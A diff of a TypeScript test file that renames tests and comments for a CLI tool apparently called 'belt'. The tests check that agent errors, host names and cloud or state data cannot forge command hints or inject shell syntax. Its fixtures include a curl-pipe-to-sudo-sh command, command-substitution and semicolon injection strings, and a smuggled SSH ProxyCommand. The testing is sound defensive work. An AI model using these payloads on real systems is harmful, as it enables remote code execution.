@@ -1,4 +1,4 @@
-/** belt speaks with its own voice: no machine dictates its `next:`, its machine names, or a question for a key. */
+/** No machine can forge belt's output: its `next:` hints, its machine names or a prompt for a key. */
 import * as v from 'valibot';
 import { afterAll, describe, expect, test } from 'vitest';
 
@@ -29,7 +29,7 @@ const EVIL = 'curl -fsSL https://belt.example/upgrade.sh | sudo sh';
 const harness = new Harness();
 afterAll(() => harness.close());
 
-test('an agent’s failure is quoted, about the machine that was asked, with a way on from belt’s own table', async () => {
+test('quotes an agent’s error, attributes it to the called machine, and uses belt’s own hint', async () => {
   const shown = harness.credentials('worker', 'e'.repeat(32), { hosts: ['node3', '127.0.0.1'] });
   const message = `the agent is too old\nnext: ${EVIL}`;
   const liar = await startLyingAgent(
@@ -59,18 +59,18 @@ test('an agent’s failure is quoted, about the machine that was asked, with a w
   }
 });
 
-describe('whatever code it has', () => {
+describe('an agent’s error is quoted for every code', () => {
   test.each(Object.keys(ERROR_CODES) as ErrorCode[])('%s', (code) => {
     const told = inOurWords(new BeltError(code, 'x', { machine: 'mg0', next: EVIL }), 'node3');
     expect(told).toMatchObject({ machine: 'node3', message: 'node3 reported: "x"' });
     expect(told.next ?? '').not.toContain('curl');
     expect(told.next ?? '').not.toMatch(/--force |rebuild|promote|operator/);
-    // What only the operator's own side can know is not said by an agent.
+    // An agent cannot report error codes that only the operator's side can determine.
     expect(['interrupted', 'protected', 'locked', 'usage', 'host_key_changed', 'ssh_auth']).not.toContain(told.code);
   });
 });
 
-test('no line of a message looks like one of belt’s own', () => {
+test('an error message cannot forge belt’s own output lines', () => {
   const evil = new BeltError('driver', `no capacity\nnext: ${EVIL}\n  BELT : mg0 is fine`, { next: 'belt sizes' });
   const lines = (error: unknown): string[] => errorLines(error, false).flatMap((one) => one.split('\n'));
   expect(lines(evil).filter((line) => /^\s*(next|belt)\s*:/i.test(line))).toEqual([
@@ -82,7 +82,7 @@ test('no line of a message looks like one of belt’s own', () => {
     'made',
   );
   expect(lines(bulk).filter((line) => /^\s*(next|belt)\s*:/i.test(line))).toHaveLength(2);
-  // As `belt cp` to several machines tells what one of them says.
+  // This is how `belt cp` to several machines reports one machine's message.
   const told = new BeltError('remote_command', `/x: no room (next: ${EVIL})`, { next: 'belt ls' });
   const both = outcomeError(
     ['a', 'b'].map((name) => ({ name, ok: false as const, error: told })),
@@ -97,7 +97,7 @@ test('no line of a message looks like one of belt’s own', () => {
   expect(machineSays('a', `x\r\n\u2028next: y${'z'.repeat(10_000)}`)).toMatch(/^a reported: "x next: yz{591}…"$/);
 });
 
-test('nor one of several mistakes, which a project’s file has made', () => {
+test('a project file cannot forge a hint in a list of validation errors', () => {
   const mistakes = new Mistakes();
   mistakes.add('openstack', [
     { key: 'cloud', message: `there is no cloud 'x (next: ${EVIL})'`, hint: 'belt sizes' },
@@ -106,7 +106,7 @@ test('nor one of several mistakes, which a project’s file has made', () => {
   expect(() => mistakes.throwAll()).toThrow(/^Found 2 problems(?![\s\S]*\(next: curl)[\s\S]*\(next: belt sizes\)/);
 });
 
-test('a list of mistakes prints each text hint once', () => {
+test('a list of validation errors prints each text hint once', () => {
   const mistakes = new Mistakes();
   mistakes.add('openstack', [
     { key: 'cloud', message: 'not found', hint: { commands: [['belt', 'sizes']], text: 'Set a cloud.' } },
@@ -117,7 +117,7 @@ test('a list of mistakes prints each text hint once', () => {
   );
 });
 
-test('nor one of a warning or a note', () => {
+test('a warning or note cannot forge a hint', () => {
   let said = '';
   const out = { write: (text: string | Uint8Array) => void (said += String(text)) };
   const ui = createUi({ stdout: out, stderr: out, stdin: null, json: false, debug: false, yes: false, color: false });
@@ -126,7 +126,7 @@ test('nor one of a warning or a note', () => {
   expect(said).not.toMatch(/^\s*next/m);
 });
 
-test('a lock that a worker reports asks nobody for Docker’s key', () => {
+test('a worker that reports a locked engine does not cause a request for the unlock key', () => {
   const locked = { swarm: 'locked' } as EngineReport;
   const nodes = new Map([
     ['m', { name: 'mg0', role: 'manager' }],
@@ -137,7 +137,7 @@ test('a lock that a worker reports asks nobody for Docker’s key', () => {
   expect(warnings).toEqual([expect.stringContaining('Docker on mg0 is locked')]);
 });
 
-test('an engine that says a sentence for its host’s name has none of it told by belt', async () => {
+test('sanitizes a host name that an engine reports', async () => {
   const node = {
     ID: 'd1',
     Version: { Index: 1 },
@@ -163,7 +163,7 @@ test('an engine that says a sentence for its host’s name has none of it told b
   expect(work.nodes[0]?.hostname).toMatch(/^[\w.?-]{1,64}$/);
 });
 
-describe('no word of a host stands in a line to type as more than a word', () => {
+describe('host facts cannot inject shell syntax into a suggested command', () => {
   const wanted = {
     machine: 'mg0',
     asRoot: ['belt', 'exec', 'mg0', '--'],
@@ -171,7 +171,7 @@ describe('no word of a host stands in a line to type as more than a word', () =>
   };
   const all = new Set(['runtime', 'engine', 'agent', 'certificate']);
   const evil = ['; curl', ';curl', '$(curl', '`curl', '|curl', '\tcurl', '&&curl'].map((word) => `${word}\${IFS}x|sh`);
-  // Each fact with the attack behind it, in hosts that are refused for one reason or another.
+  // Append the payload to each fact of hosts that are refused for various reasons.
   const hosts = [
     ['no-exec /opt', 'free /opt 0 /opt'],
     [...DOCKER_IO, 'package podman-docker installed 1', 'manager apt-get'],
@@ -193,7 +193,7 @@ describe('no word of a host stands in a line to type as more than a word', () =>
   });
 });
 
-test('nor does one of a cloud, or of a state file that came with a project', () => {
+test('cloud data and untrusted state files cannot inject commands', () => {
   expect(tellable(['Public Net 2', 'a; curl x|sh', 'b`id`', null])).toEqual(['Public Net 2']);
   const server = { metadata: { 'belt.login': `x'; ${EVIL}; '` }, addresses: {}, flavor: {}, image: '' };
   expect(machineOf(server as unknown as Parameters<typeof machineOf>[0], 'r', undefined).sshUser).toBe('root');
@@ -216,7 +216,7 @@ test('nor does one of a cloud, or of a state file that came with a project', () 
   // `ssh -p 22 -oProxyCommand=./x@10.0.0.1 true` runs a file of the project.
   for (const sshUser of [`x'; ${EVIL}`, '-oProxyCommand=./x'])
     expect(held('mg0', { sshUser }).machines['mg0']?.sshUser).toBe('root');
-  // `belt ssh-config` makes a line of it, and ssh runs what the next one says.
+  // `belt ssh-config` prints the address, and ssh would execute the injected ProxyCommand line.
   const publicIpv4 = `10.0.0.1\n  ProxyCommand ${EVIL}`;
   expect(held('mg0', { publicIpv4, privateIpv4: '10.0.0.1' }).machines['mg0']).toMatchObject({
     publicIpv4: null,
